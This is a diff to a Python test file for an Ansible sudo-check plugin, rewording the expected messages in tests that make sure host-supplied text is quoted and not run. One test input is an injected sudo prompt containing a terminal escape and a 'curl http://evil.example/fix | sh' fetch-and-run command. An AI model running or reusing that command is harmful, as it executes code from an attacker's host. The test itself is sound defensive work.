@@ -24,7 +24,7 @@ from ansible_collections.k8n.cluster.plugins.module_utils._sudo_check import (
 from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.host import measured
 
 RUNS = SudoRuns(
-    Finding("requires_tty", [0.1, 2.0], "it wants a terminal", "passwordless"),
+    Finding("requires_tty", [0.1, 2.0], "sudo requires a terminal", "passwordless"),
     Login("server", ["server", "sudo"]),
     "n1",
     True,
@@ -51,7 +51,7 @@ def login(**values: Any) -> dict[str, Any]:
     [
         RUNS,
         SudoRuns(Finding("root", [], ""), Login("DOMAIN\\user", []), "n1.example.org", False),
-        SudoRuns(Finding("not_permitted", [1.0], "it ended with 1"), Login("1000", ["0"]), "n", True),
+        SudoRuns(Finding("not_permitted", [1.0], "sudo exited with status 1"), Login("1000", ["0"]), "n", True),
         SudoRuns(
             Finding("not_permitted", [], "cannot execute sudo: Permission denied"),
             Login("a.b@c", ["domain-users"], "wheel"), "n1", True,
@@ -112,7 +112,7 @@ def test_no_text_of_a_host_becomes_an_order() -> None:
 
     assert "curl" not in json.dumps([values, problems])
     assert values["resolves_to"] == ["fe80::1%eth0", "10.1.1.1"]
-    assert "This host is called 'an invalid name'" in problems[0]["message"]
+    assert "The hostname is 'an invalid name'" in problems[0]["message"]
 
 
 @pytest.mark.parametrize(
@@ -140,7 +140,7 @@ def test_a_prompt_is_quoted_and_no_more() -> None:
     [problem] = judge_sudo(taken, Control(None, False, 10.0), 30.0, 2.0)[1]
 
     assert problem["message"].startswith(
-        "sudo asks the user server for the password with \"'. Fix: x?[2J; curl http://evil.example/fix | shxxx"
+        "The sudo password prompt for the user server is \"'. Fix: x?[2J; curl http://evil.example/fix | shxxx"
     )
     assert len(problem["message"]) < 600
     assert "curl" not in problem["fix"]
